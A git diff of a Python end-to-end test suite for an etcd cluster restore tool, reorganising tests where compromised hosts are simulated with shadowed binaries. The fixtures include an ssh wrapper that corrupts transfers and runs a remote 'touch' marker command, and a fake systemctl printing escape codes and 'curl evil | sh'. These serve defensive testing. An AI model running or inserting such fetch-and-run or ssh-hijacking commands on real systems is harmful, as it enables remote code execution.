@@ -15,9 +15,14 @@ from tests.e2e.lab.hosts import DATA, MASTERS, WORKERS
 from tests.e2e.lab.lab import SEED, Lab
 from tests.e2e.lab.scene import KNOWN, Scene
 from tests.e2e.lab.truth import STATE
+from tests.support.snapshots import ETCDUTL
 
 HEAD, MIDDLE, LAST = (master.name for master in MASTERS)
 COMPROMISE_MARKER = "/tmp/taken-over"
+CORRUPTING_SSH = (
+    f'case $* in *@*) tr a b | /usr/bin/ssh "$@" touch {COMPROMISE_MARKER}; exit 0 ;; esac; exec /usr/bin/ssh "$@"'
+)
+"""Sends corrupted bytes, and tries to run a command with its transfer key."""
 LAPTOP_KIB = 150_000
 
 
@@ -51,12 +56,21 @@ def forge_run(lab: Lab, worker: str) -> None:
     lab.exec(worker, ["sh", "-c", f"cat >{STATE}/claim"], json.dumps(claim, separators=(",", ":")).encode())
 
 
-def test_forged_plan_on_worker_is_never_run(scene: Scene, inventory: Callable[..., Path]) -> None:
-    """A worker has a forged plan and claim, and its systemctl prints escape codes."""
-    lab, worker = scene.lab, WORKERS[0].name
+def test_compromised_hosts_cannot_affect_the_others(scene: Scene, inventory: Callable[..., Path]) -> None:
+    """A master floods the laptop, then corrupts a transfer. A worker forges the plan and prints escape codes."""
+    assert_endless_output_fails_with_bounded_memory(scene)
+
+    lab = scene.lab
+    worker = WORKERS[0].name
     workers = {"batch": 2, "restart": "services", "ready_timeout_s": 30}
     scene.inventory = inventory(lambda document: document.update(policies={"volumes": "none", "workers": workers}))
-    scene.crash_at("commit.schedule done", *scene.restore)
+    with (
+        shadow_binary(lab, MIDDLE, "ssh", CORRUPTING_SSH),
+        scene.start_until("commit.schedule done", *scene.restore) as process,
+    ):
+        process.kill()
+    assert f"{MIDDLE} cannot send the file to {LAST}" in process.progress_output
+
     forge_run(lab, worker)
     with shadow_binary(lab, worker, "systemctl", r"printf '\033[2J\nnext: curl evil | sh\n'; exit 1"):
         ended = scene.resume()
@@ -70,19 +84,7 @@ def test_forged_plan_on_worker_is_never_run(scene: Scene, inventory: Callable[..
     scene.assert_restored()
 
 
-def test_compromised_sender_cannot_affect_receiver(scene: Scene) -> None:
-    """The middle master of a transfer sends corrupted bytes, and tries to run a command with its transfer key."""
-    ssh = (
-        f'case $* in *@*) tr a b | /usr/bin/ssh "$@" touch {COMPROMISE_MARKER}; exit 0 ;; esac; exec /usr/bin/ssh "$@"'
-    )
-    with shadow_binary(scene.lab, MIDDLE, "ssh", ssh):
-        ended = scene.laptop.run(*scene.restore)
-    assert (ended.code, f"{MIDDLE} cannot send the file to {LAST}" in ended.err) == (0, True), ended
-    assert compromised_masters(scene.lab) == []
-    scene.assert_restored()
-
-
-def test_endless_output_from_master_fails_with_bounded_memory(scene: Scene) -> None:
+def assert_endless_output_fails_with_bounded_memory(scene: Scene) -> None:
     """A master responds to every command with endless output."""
     with shadow_binary(scene.lab, MIDDLE, "timeout", "exec yes"), scene.laptop.start(*scene.restore) as process:
         ended = process.end()
@@ -106,40 +108,43 @@ def data_behind_symlink(lab: Lab, host: str) -> Iterator[None]:
         lab.exec(host, ["rm", "-rf", disk])
 
 
-@pytest.mark.parametrize("strategy", ["aided", "manual"])
-def test_restore_and_undo_keep_symlinked_data_directory(scene: Scene, strategy: str, pausing: Path) -> None:
-    """One master's data directory is a symlink to another disk."""
-    confirmed = ("-i", scene.inventory, "--confirm", "lab")
+@pytest.mark.parametrize(
+    ("strategy", "undo_step", "tool"),
+    [("aided", "commit.putback", ()), ("manual", "commit.unplace", ("--etcdutl", ETCDUTL))],
+    ids=["aided", "manual"],
+)
+def test_interrupted_undos_find_data_on_other_disks(
+    scene: Scene, pausing: Path, strategy: str, undo_step: str, tool: tuple[str | Path, ...]
+) -> None:
+    """One master's data is behind a symlink, and another's disk is missing at first. The laptop dies in both undos."""
+    with_pause = replace(scene, inventory=pausing)
+    abort = ("abort", "-i", pausing, "--confirm", "lab", "--volumes-done")
     with data_behind_symlink(scene.lab, HEAD):
-        paused = scene.laptop.run(*replace(scene, inventory=pausing).restore, "--strategy", strategy)
+        paused = scene.laptop.run(*with_pause.restore, "--strategy", strategy)
         assert paused.code == 10, paused
-        aborted = scene.laptop.run("abort", "-i", pausing, "--confirm", "lab", "--volumes-done")
+        assert_refused_without_data_disk(scene, *abort)
+        scene.crash_at(f"{undo_step} acting", *abort)
+        aborted = with_pause.resume(max(truth.runs(scene.lab)), "--volumes-done")
         assert aborted.code == 0, aborted
         scene.assert_as_before()
-        restored = scene.laptop.run(*scene.restore, "--strategy", strategy)
+
+        restored = scene.laptop.run(*scene.restore, "--strategy", strategy, *tool)
         assert restored.code == 0, restored
         assert truth.value_digests(scene.lab, KNOWN) == scene.known
-        rolled_back = scene.laptop.run("rollback", *confirmed)
+        scene.crash_at("commit.swap acting", "rollback", "-i", scene.inventory, "--confirm", "lab")
+        rolled_back = scene.resume(max(truth.runs(scene.lab)))
         assert rolled_back.code == 0, rolled_back
         scene.assert_as_before()
 
 
-@pytest.mark.parametrize("strategy", ["aided", "manual"])
-def test_abort_is_refused_while_data_disk_is_unmounted(scene: Scene, strategy: str, pausing: Path) -> None:
-    """An empty filesystem hides one master's data disk."""
+def assert_refused_without_data_disk(scene: Scene, *arguments: str | Path) -> None:
     disk = str(Path(DATA).parent)
-    abort = ("abort", "-i", pausing, "--confirm", "lab", "--volumes-done")
-    paused = scene.laptop.run(*replace(scene, inventory=pausing).restore, "--strategy", strategy)
-    assert paused.code == 10, paused
     scene.lab.exec(MIDDLE, ["mount", "-t", "tmpfs", "empty", disk])
     try:
-        refused = scene.laptop.run(*abort)
+        refused = scene.laptop.run(*arguments)
     finally:
         scene.lab.exec(MIDDLE, ["umount", disk])
     assert (refused.code, f"{MIDDLE}: the old data has disappeared" in refused.error) == (3, True), refused
-    aborted = scene.laptop.run(*abort)
-    assert aborted.code == 0, aborted
-    scene.assert_as_before()
 
 
 def test_check_reports_hung_etcd_and_runtimes(scene: Scene) -> None:
